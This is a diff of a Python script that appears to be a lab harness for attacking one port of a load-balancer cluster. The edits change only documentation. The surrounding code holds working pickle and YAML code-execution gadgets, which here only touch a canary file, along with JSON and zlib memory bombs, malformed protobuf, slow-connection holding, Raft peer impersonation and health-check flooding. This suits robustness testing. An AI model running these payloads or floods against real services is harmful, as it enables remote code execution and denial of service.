@@ -1,4 +1,4 @@
-"""Attacks one port with hostile bytes, and prints how far it came as a JSON line."""
+"""Sends hostile bytes to one port of a lab, and prints counts of its connections and messages as a JSON line."""
 
 import argparse
 import asyncio
@@ -28,7 +28,7 @@ CHUNK = bytes(1 << 16)
 
 
 class Execute:
-    """What a pickle of this does when it is loaded."""
+    """Unpickling an Execute creates the canary file, which proves that the receiver ran the sender's code."""
 
     def __init__(self, canary: str) -> None:
         self._canary = canary
@@ -42,18 +42,19 @@ def frame(content: bytes) -> bytes:
 
 
 def gadgets(canary: str) -> Iterator[bytes]:
-    """Everything known that makes a careless reader execute something or use up its memory."""
+    """Yield well-known payloads that make a careless parser execute code or exhaust its memory, in each framing."""
     bombs = [pickle.dumps(Execute(canary), protocol) for protocol in range(pickle.HIGHEST_PROTOCOL + 1)]
     bombs += [b"cos\nsystem\n(S'touch " + canary.encode() + b"'\ntR."]
     bombs += [f"!!python/object/apply:os.system ['touch {canary}']\n".encode()]
     bombs += [b"[" * 100_000, b'{"a":' * 50_000, zlib.compress(bytes(64 << 20))]
-    bombs += [b"\x0a" + b"\xff" * 9 + b"\x01", b"\x0a\x80" * 30_000]  # protobuf: lengths without end, and deep ones
+    # These are protobuf messages with endless lengths and deep nesting.
+    bombs += [b"\x0a" + b"\xff" * 9 + b"\x01", b"\x0a\x80" * 30_000]
     for bomb in bombs:
         packed = zlib.compress(bomb)
         yield bomb
         yield frame(bomb)
         yield frame(packed)
-        yield struct.pack("<i", len(packed)) + packed  # as the Raft library itself would have it
+        yield struct.pack("<i", len(packed)) + packed  # The Raft library frames its own messages like this.
         yield frame(b"\x00" + bomb)
         yield PREFACE + SETTINGS + http2_data(b"\x00" + LENGTH.pack(len(bomb)) + bomb)
 
@@ -63,7 +64,8 @@ def http2_data(content: bytes) -> bytes:
 
 
 def noise(count: int, rng: random.Random) -> Iterator[bytes]:
-    """Random bytes, in no frame, in a right one, in one that lies about its length, and after an HTTP/2 preface."""
+    """Yield random bytes in turn without a frame, in a valid frame, with a false length, and after an HTTP/2
+    preface."""
     for number in range(count):
         content = rng.randbytes(rng.randrange(1, MAX_FRAME_BYTES))
         match number % 4:
@@ -78,10 +80,10 @@ def noise(count: int, rng: random.Random) -> Iterator[bytes]:
 
 
 class Attack:
-    """canary  a file that exists if anything that was sent has been executed
-    hello   the first frame of a load balancer in hexadecimal, sent first to pose as a peer
-    frames  the frames that follow, in hexadecimal, with commas
-    name    the node whose checks flood a load balancer, `rate` of them a second
+    """An Attack opens connections to one port, and counts them and the messages that it sends.
+
+    If `hello` is not empty, it is a load balancer's first Raft frame, which is sent first in order to pose as that
+    peer.
     """
 
     def __init__(self, at: str, hello: bytes) -> None:
@@ -93,7 +95,7 @@ class Attack:
         self.refused = 0
 
     async def send(self, contents: Iterator[bytes]) -> None:
-        """Each on a connection of its own, several at a time."""
+        """Send each message on a connection of its own, several at a time."""
         await asyncio.gather(*(self._send(contents) for _ in range(CONCURRENCY)))
 
     async def _send(self, contents: Iterator[bytes]) -> None:
@@ -112,7 +114,7 @@ class Attack:
                     writer.transport.abort()
 
     async def oversize(self) -> None:
-        """A frame that is announced as huge, and sent for as long as anybody reads it."""
+        """Announce a huge frame, and keep sending it for as long as the receiver reads."""
         with suppress(OSError, TimeoutError):
             async with asyncio.timeout(10):
                 _, writer = await asyncio.open_connection(self._ip, self._port)
@@ -125,7 +127,7 @@ class Attack:
                 writer.transport.abort()
 
     async def hold(self, count: int, seconds: float, drip: bool) -> None:
-        """Many connections that say nothing, or (`drip`) one byte now and then."""
+        """Hold many connections open without sending anything or, with `drip`, with one byte every half second."""
         deadline = asyncio.get_running_loop().time() + seconds
 
         async def one() -> None:
@@ -147,12 +149,12 @@ class Attack:
                             async with asyncio.timeout(0.5):
                                 await reader.read(1 << 16)
                 writer.transport.abort()
-                await asyncio.sleep(0.5)  # a source that is turned away tries again, but not as fast as it can
+                await asyncio.sleep(0.5)  # A rejected client tries again, but not as fast as it can.
 
         await asyncio.gather(*(one() for _ in range(count)))
 
     async def send_as_peer(self, frames: list[bytes], seconds: float) -> None:
-        """What somebody says who has a load balancer's place: its first frame, and then these."""
+        """Pose as a load balancer: send its first frame, and then these frames."""
         reader, writer = await asyncio.open_connection(self._ip, self._port)
         self.connected += 1
         writer.write(self._hello)
@@ -166,7 +168,7 @@ class Attack:
         writer.transport.abort()
 
     async def flood(self, name: str, rate: float, seconds: float) -> None:
-        """Checks of one node, so many a second, or as many as are taken."""
+        """Send checks in the name of one node, at `rate` per second or as fast as flow control allows."""
         check = node_pb2.Check(node=name, weight=1, reports_to=3, condition=node_pb2.CONDITION_SERVING)
         packed = check.SerializeToString()
         message = b"\x00" + LENGTH.pack(len(packed)) + packed
@@ -193,7 +195,7 @@ class Attack:
         writer.transport.abort()
 
     def _acknowledge(self, http: H2Connection, received: bytes) -> None:
-        """Take answers off, so that the other side may go on."""
+        """Acknowledge the received data, so that HTTP/2 flow control lets the server continue."""
         for event in http.receive_data(received):
             length = getattr(event, "flow_controlled_length", 0)
             if length:
@@ -201,6 +203,11 @@ class Attack:
 
 
 async def attack(options: argparse.Namespace) -> Attack:
+    """Run the kind of attack that the command line selects.
+
+    `canary` is a file that is created if any payload is executed. `hello` and the comma-separated `frames` are
+    hexadecimal. `name` and `rate` are the node and the checks per second of a flood.
+    """
     one = Attack(options.at, bytes.fromhex(options.hello))
     match options.kind:
         case "bytes":
